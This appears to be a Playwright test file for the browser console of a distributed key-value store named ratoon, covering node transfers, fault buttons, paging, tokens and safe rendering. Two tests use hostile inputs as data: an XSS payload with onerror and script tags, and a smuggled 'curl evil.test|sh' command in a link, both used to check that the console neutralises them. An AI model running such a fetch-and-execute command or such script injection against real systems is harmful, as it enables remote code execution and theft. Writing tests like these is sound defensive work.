"""Uses the console in Chromium. Every test also checks that the page has stayed within its policy and its origin."""

import base64
import contextlib
import os
import re
import socket
import subprocess
from urllib.parse import quote, urlsplit

import pytest
from playwright.sync_api import expect, sync_playwright
from support import DEADLINE_SECONDS, PROGRAM, Http, command, new_client, unique

import ratoon.dev

MIB = 1 << 20
# Reports what the security policy has blocked, and any text that JavaScript has made of a missing value.
REPORT_VIOLATIONS = """
addEventListener("securitypolicyviolation", (event) => reportViolation(event.violatedDirective));
new MutationObserver(() => {
    const found = document.body?.textContent.match(/.{0,40}(undefined|NaN|\\[object Object]).{0,40}/);
    if (found) reportViolation(found[0]);
}).observe(document, { childList: true, characterData: true, subtree: true });
"""

POSTED = (
    "Cluster/Status",
    "Changes/Diff",
    "Changes/Log",
    "Collections/DescribeCollection",
    "Collections/ListCollections",
    "Collections/ListTags",
    "Collections/MeasureUsage",
    "Replications/ListReplications",
    "Clients/RevokeAccessToken",
    "/dev/step",
    "/dev/check",
)
"""The only requests that are not GETs. Only the last three change anything."""

expect.set_options(timeout=DEADLINE_SECONDS * 1000)


@pytest.fixture(scope="module")
def browser():
    with sync_playwright() as playwright:
        yield playwright.chromium.launch(executable_path="/usr/bin/chromium")


@pytest.fixture
def page(browser):
    incidents, origins = [], set()
    with browser.new_context() as context:
        context.set_default_timeout(DEADLINE_SECONDS * 1000)
        context.expose_function("reportViolation", incidents.append)
        context.add_init_script(REPORT_VIOLATIONS)
        context.on("request", lambda request: origins.add(urlsplit(request.url).netloc))
        context.on("request", lambda request: request.method == "GET" or request.url.endswith(POSTED) or incidents.append(request))
        context.on("dialog", lambda dialog: (incidents.append(dialog.message), dialog.dismiss()))
        context.on("weberror", lambda error: incidents.append(error.error))
        page = context.new_page()
        yield page
        assert incidents == [] and origins == {urlsplit(page.url).netloc}


@pytest.fixture
def collection(items):
    """The name of a new, empty collection."""
    return items.name


def sign_in(page, caller):
    page.goto(f"{caller.url}/console/#token={caller.token}")


def follow(page, *links):
    for name in links:
        page.get_by_role("link", name=name, exact=True).click()


def open_collection(page, name, listed_in="Collections"):
    follow(page, listed_in)
    expect(page.locator("main h1")).to_have_text(listed_in)
    # Other tests share the cluster, so the first rows may be theirs.
    page.get_by_label("Filter by name").fill(name)
    follow(page, name)


def rows(page, table):
    return page.get_by_role("group", name=table, exact=True).locator("tbody tr")


def fact(page, label):
    return page.locator(f"dl [data-key='{label}'] dd")


def put_all(admin, collection, records):
    def encoded(data):
        return base64.b64encode(data).decode()

    writes = [
        {"op": "put", "collection": collection, "key_base64": encoded(key), "value_base64": encoded(value)}
        for key, value in records.items()
    ]
    admin.ok("POST /v1/batch", {"writes": writes})


def listen_flags():
    """Free ports for a node. All are held until the last is found, so that they differ."""
    udp, tcp = socket.SOCK_DGRAM, socket.SOCK_STREAM
    with contextlib.ExitStack() as stack:
        for name, kind in {"raft": udp, "bulk": udp, "api": tcp, "http": tcp}.items():
            probe = stack.enter_context(socket.socket(type=kind))
            probe.bind(("127.0.0.1", 0))
            yield f"--listen-{name}=127.0.0.1:{probe.getsockname()[1]}"


@contextlib.contextmanager
def process(line):
    with subprocess.Popen(line) as started:
        try:
            yield started
        finally:
            started.kill()


def test_a_join_is_followed_through_a_cut_to_its_end(page, tmp_path):
    with ratoon.dev.cluster() as cluster:
        admin = Http(cluster.url, cluster.token)
        for number in range(16):
            admin.ok(f"PUT /v1/records/default/demo/{number}", os.urandom(MIB))
        (tmp_path / "token").write_text(command(cluster, "node", "add", "--learner")["token"])
        start = [PROGRAM, "start", f"--data={tmp_path}/node", f"--join-file={tmp_path}/token"]
        # With one stream, whole chunks arrive one after the other, so the node has some to keep when it is killed.
        start += ["--set=snapshot.streams=1", *listen_flags()]

        sign_in(page, admin)
        follow(page, "Transfers")
        expect(page.get_by_text("No transfer is in progress")).to_be_visible()
        transfer = page.get_by_role("article").filter(has_text="node 1 → node 2")
        # At these rates, the transfer would take half a minute and more, so even a slow browser sees it.
        with process([*start, "--bulk-rate=512KiB"]):
            expect(transfer).to_contain_text(re.compile(r"· [2-9](\.\d+)?\sMiB of"))
            expect(fact(transfer, "Resumes")).to_be_hidden()
            transfer.get_by_text("Details").click()
            expect(fact(transfer, "Resumes")).to_be_visible()
            expect(fact(transfer, "Resumes")).to_have_text("0")
        expect(transfer).to_contain_text("does not answer")

        with process([*start, "--bulk-rate=128KiB"]):
            expect(fact(transfer, "Resumes")).to_have_text(re.compile("^[1-9]"))
            expect(fact(transfer, "Kept at the last resume")).to_contain_text("MiB")
            expect(transfer.locator("canvas")).to_be_visible()
            command(cluster, "cluster", "transfer", "limit", "none")
            expect(rows(page, "Finished transfers")).to_contain_text([re.compile("node 1 → node 2.*installed")])
            expect(transfer).to_have_count(0)


def test_under_dev_a_node_is_added_cut_and_healed_by_buttons(page, user):
    def press(name):
        page.get_by_role("button", name=name, exact=True).click()

    with user.dev("--nodes=3") as (_, printed):
        admin = Http(printed["url"], printed["token"])
        for number in range(32):
            admin.ok(f"PUT /v1/records/default/demo/{number}", os.urandom(MIB))
        page.goto(printed["console"])
        follow(page, "Cluster")
        picture = page.get_by_role("img", name=re.compile("nodes; "))
        new_node = picture.locator(".node[data-key='4']")
        expect(picture.locator(".node.leader")).to_have_count(1)

        press("Add a far node")
        expect(picture.locator(".flow:not(.stalled)").first).to_be_attached()
        press("Cut node 4")
        expect(picture.locator(".link.down")).to_have_count(3)
        expect(new_node).to_contain_text("no answer")
        press("Heal node 4")
        expect(new_node).to_contain_text("follower")
        expect(picture.locator(".link.down, .flow")).to_have_count(0)
        expect(rows(page, "Recent events").filter(has_text="the transfer to node 4")).to_contain_text(["installed"])

        # The page outlives the node that has served it so far.
        press("Kill node 1")
        expect(picture.locator(".node[data-key='1']")).to_contain_text("killed")
        expect(picture.locator(".node.leader")).to_have_count(1)
        press("Check")
        expect(page.get_by_text("The check has passed")).to_be_visible()


def test_the_console_of_a_node_has_the_picture_and_the_events_but_no_faults(page, admin):
    sign_in(page, admin)
    follow(page, "Cluster")
    expect(page.get_by_role("img", name="1 node; node 1 leads")).to_be_visible()
    expect(rows(page, "Recent events").first).to_be_visible()
    expect(page.locator("main button")).to_have_count(0)


def test_a_condition_appears_and_ends_without_disturbing_the_reader(page, admin, ratoon_cluster, collection):
    namespace = collection.split("/")[0]
    sign_in(page, admin)
    condition = page.locator("[data-code=quota_reached]").filter(has_text=namespace)
    nodes = page.get_by_role("group", name="Nodes")
    nodes.focus()
    nodes.get_by_text("node 1").select_text()
    expect(condition).to_have_count(0)

    admin.ok(f"PUT /v1/records/{collection}/large", b"x" * 2 * MIB)
    command(ratoon_cluster, "namespace", "set", namespace, "--quota", "1MiB")
    expect(condition).to_contain_text(re.compile("warning.*To do:.*ratoon du"))
    expect(page.locator("#health")).to_have_text("warning")

    command(ratoon_cluster, "namespace", "set", namespace, "--quota", "1GiB")
    expect(condition).to_have_count(0)
    expect(nodes).to_be_focused()
    assert page.evaluate("getSelection().toString()") == "node 1"


def test_a_node_is_shown_with_its_name(page, admin):
    sign_in(page, admin)
    expect(rows(page, "Nodes").first).to_contain_text(socket.gethostname())


def test_the_page_does_not_look_healthy_while_its_node_is_unreachable(page, admin):
    sign_in(page, admin)
    expect(rows(page, "Nodes").first).to_be_visible()
    page.context.set_offline(True)
    expect(page.locator("#alarm")).to_contain_text("cannot be reached")
    expect(page.locator("#health")).to_have_text("no answer")
    expect(page.locator(".verdict")).to_contain_text("unknown")
    page.context.set_offline(False)
    expect(page.locator("#alarm")).to_be_empty()


def test_markup_in_keys_values_and_types_is_only_text(page, admin, collection):
    markup = "<img src=//example.invalid/x onerror=alert(1)><script>alert(2)</script>"
    content_type = f"text/html; x={markup}"
    clone = f"{collection}-clone"
    admin.ok("POST /ratoon.v1.Collections/CreateClone", {"source": collection, "target": clone})
    admin.ok(f"PUT /v1/records/{clone}/{quote(markup, safe='')}", markup, Content_Type=content_type)
    injected = page.locator("main img, main script")

    sign_in(page, admin)
    follow(page, "Collections")
    page.get_by_label("Filter by name").fill(clone)
    expect(rows(page, "Collections").get_by_role("link")).to_have_text([collection, clone])
    follow(page, clone)
    expect(rows(page, "Records").locator("td")).to_contain_text([markup, markup, "text/html; x=<img"])
    expect(injected).to_have_count(0)
    follow(page, "Diff against the source")
    expect(rows(page, "Differences").locator("td")).to_have_text([markup, "added", "absent", markup])
    expect(injected).to_have_count(0)
    follow(page, markup)
    expect(page.locator("pre")).to_have_text(markup)
    expect(page.locator("main h1")).to_have_text(markup)
    expect(fact(page, "Type")).to_have_text(content_type)
    expect(rows(page, "History")).to_contain_text([markup])
    expect(injected).to_have_count(0)


def test_unusual_keys_and_values_are_shown_or_explained(page, admin, collection):
    # The key, how the list shows it, the value, and what the page of the record then says.
    cases = [
        (b"a/../b", "a/../b", b"dots", "dots"),
        (b"100%25 #?&+", "100%25 #?&+", b'{"id":12345678901234567891}', '"id": 12345678901234567891'),
        (b"\xff\x00k", r"\xff\x00k", b"\x00\xfeA", "00 fe 41"),
        ("é\u202e".encode(), r"é\u{202e}", b"", "The value is empty"),
        (b"huge", "huge", b"x" * MIB, "the first 64 KiB of 1 MiB"),
        (b"..", "..", b"", "A browser cannot request this key"),
    ]
    put_all(admin, collection, {key: value for key, _, value, _ in cases})
    sign_in(page, admin)
    open_collection(page, collection)
    for _, shown, _, expected in cases:
        follow(page, shown)
        expect(page.locator("main h1")).to_have_text(shown)
        expect(page.locator("main .card, main .note").first).to_contain_text(expected)
        page.go_back()


def test_records_are_paged_searched_and_read_at_a_tag(page, admin, ratoon_cluster, collection):
    put_all(admin, collection, {b"key-%02d" % number: b"old" for number in range(60)})
    command(ratoon_cluster, "tag", "create", collection, "before")
    admin.ok(f"PUT /v1/records/{collection}/key-00", "new")
    sign_in(page, admin)
    open_collection(page, collection)
    follow(page, "Next page")
    expect(rows(page, "Records")).to_contain_text([f"key-{number}" for number in range(50, 60)])
    page.get_by_label("Key prefix").fill("key-00")
    page.keyboard.press("Enter")
    expect(rows(page, "Records")).to_have_text([re.compile("key-00new")])
    expect(page.get_by_label("Key prefix")).to_be_focused()
    page.get_by_label("Key prefix").fill("other")
    page.keyboard.press("Enter")
    expect(page.locator("main")).to_contain_text("No key begins with this prefix")
    follow(page, "Tags", "before", "key-00")
    expect(page.locator("pre")).to_have_text("old")


def test_the_end_of_a_long_list_offers_the_other_rows(page, admin, db, collection):
    for number in range(100):
        db[f"items-{number}"].create()
    sign_in(page, admin)
    follow(page, "Collections")
    page.get_by_label("Filter by name").fill(collection)
    expect(rows(page, "Collections")).to_have_count(100)
    page.get_by_role("button", name="Show all 101 rows").click()
    expect(rows(page, "Collections")).to_have_count(101)


def test_a_failure_does_not_change_the_name_that_it_begins_with(page, admin, collection):
    sign_in(page, admin)
    page.goto(f"{admin.url}/console/#/collection?name={collection}&tab=diff")
    expect(page.locator("main .note")).to_contain_text(f"{collection} is not a clone")


def test_every_page_loads_and_fits_a_narrow_screen(page, admin):
    page.set_viewport_size({"width": 360, "height": 700})
    sign_in(page, admin)
    for title in ["Transfers", "Collections", "Mirrors", "Backups", "Space", "Health", "Requests"]:
        follow(page, title)
        expect(page.locator("main h1")).to_have_text(title)
        expect(page.get_by_text("could not be loaded")).to_have_count(0)
        assert page.evaluate("document.documentElement.scrollWidth") <= 360, title
    expect(page.locator("canvas")).to_have_count(4)


def test_a_tree_with_long_names_fits_a_narrow_screen(page, admin, collection):
    clone = f"{collection}-before-the-migration-of-the-orders"
    admin.ok("POST /ratoon.v1.Collections/CreateClone", {"source": collection, "target": clone})
    page.set_viewport_size({"width": 360, "height": 700})
    sign_in(page, admin)
    follow(page, "Collections")
    page.get_by_label("Filter by name").fill(clone)
    expect(rows(page, "Collections")).to_have_count(2)
    assert page.get_by_role("group", name="Collections").evaluate("it => it.scrollWidth - it.clientWidth") == 0


def test_the_token_leaves_the_address_and_stays_in_the_tab(page, admin):
    urls = []
    page.on("request", lambda request: urls.append(request.url.partition("#")[0]))
    sign_in(page, admin)
    expect(page).to_have_url(f"{admin.url}/console/#/health")
    page.reload()
    expect(rows(page, "Nodes").first).to_be_visible()
    assert not any(admin.token in url for url in urls)
    page.get_by_role("button", name="Sign out").click()
    expect(page.get_by_label("Access token")).to_be_visible()
    assert page.evaluate("sessionStorage.length + localStorage.length") == 0
    expect(page.locator("form")).to_contain_text("The token is still valid")
    admin.ok("POST /ratoon.v1.Cluster/Status", {})


def test_signing_out_revokes_the_token_of_a_link(page, admin, ratoon_cluster):
    link = command(ratoon_cluster, "cluster", "console", "--url", admin.url)["link"]
    page.goto(link)
    page.get_by_role("button", name="Sign out").click()
    expect(page.locator("form")).to_contain_text("The token was revoked")
    page.goto(link)
    expect(page.locator("form")).to_contain_text("was refused")


def test_a_wrong_token_leads_to_the_form(page, admin):
    sign_in(page, Http(admin.url, "wrong"))
    expect(page.locator("form")).to_contain_text(re.compile("ratoon cluster console prints a link.*was refused", re.DOTALL))
    page.get_by_label("Access token").fill(admin.token)
    page.keyboard.press("Enter")
    expect(rows(page, "Nodes").first).to_be_visible()


def test_a_link_cannot_put_its_own_text_into_a_command_or_a_path(page, admin, collection):
    sign_in(page, admin)
    for name in [f"{collection}/;curl evil.test|sh;", "../.."]:
        open_collection(page, collection)
        page.evaluate("name => location.hash = `#/collection?tab=diff&name=${encodeURIComponent(name)}`", name)
        expect(page.locator("main")).to_contain_text("link does not name a collection")
        expect(page.locator("main")).not_to_contain_text("curl")


def test_a_page_names_the_right_that_a_token_lacks(page, ratoon_cluster, collection):
    grant = f"{collection.split('/')[0]}=read"
    sign_in(page, new_client(ratoon_cluster, grant)[1])
    expect(page.locator("main")).to_contain_text("lacks the grant operate")
    open_collection(page, collection)
    expect(page.locator("main")).to_contain_text("The collection has no records")

    sign_in(page, new_client(ratoon_cluster, "operate")[1])
    expect(rows(page, "Nodes").first).to_be_visible()
    open_collection(page, collection, listed_in="Space")
    expect(page.locator("main")).to_contain_text(f"lacks the grant {grant}")


def test_a_diff_is_counted_by_directory_beyond_its_first_page(page, admin, items):
    clone = items.clone("review")
    for number in range(4):
        admin.ok(f"PUT /v1/records/{clone.name}/large/{number}", b"x" * MIB)
    put_all(admin, clone.name, {b"empty/": b"", b"readme": b"", b"\xff/1": b"\xff"})
    admin.ok(f"PUT /v1/files/{clone.name}/m%C3%A9dia/film", b"x" * 300 * 1024)
    sign_in(page, admin)
    page.goto(f"{admin.url}/console/#/collection?name={clone.name}&tab=diff")
    expect(page.get_by_role("link", name="Next page")).to_be_visible()
    expect(rows(page, "Summary")).to_have_text(["large/4000", "média/1000", "top1000", r"\xff/1000", "in all7000"])
    follow(page, "média/")
    expect(rows(page, "Differences").locator("td")).to_have_text(["média/film", "added", "absent", "file of 300 KiB"])


def test_a_review_shows_a_summary_and_the_changes_within_a_record_and_the_log_shows_the_merge(page, admin, items):
    items["eu/1"] = {"name": "Ada", "price": 1}
    clone = items.clone("review")
    clone.patch("eu/1", {"price": 2})
    clone["us/1"] = {"name": "<b>Grace</b>"}
    sign_in(page, admin)
    page.goto(f"{admin.url}/console/#/collection?name={clone.name}&tab=diff")
    expect(rows(page, "Summary")).to_have_count(3)
    page.get_by_text("Changes", exact=True).click()
    expect(page.locator("pre ins")).to_have_text("+/price: 2")
    clone.merge(message="<i>Raise the price</i>", author="Ada")
    page.goto(f"{admin.url}/console/#/collection?name={items.name}&tab=log")
    expect(rows(page, "Log")).to_contain_text(["<i>Raise the price</i>"])
    expect(rows(page, "Log")).to_contain_text([f"from {clone.name}@"])
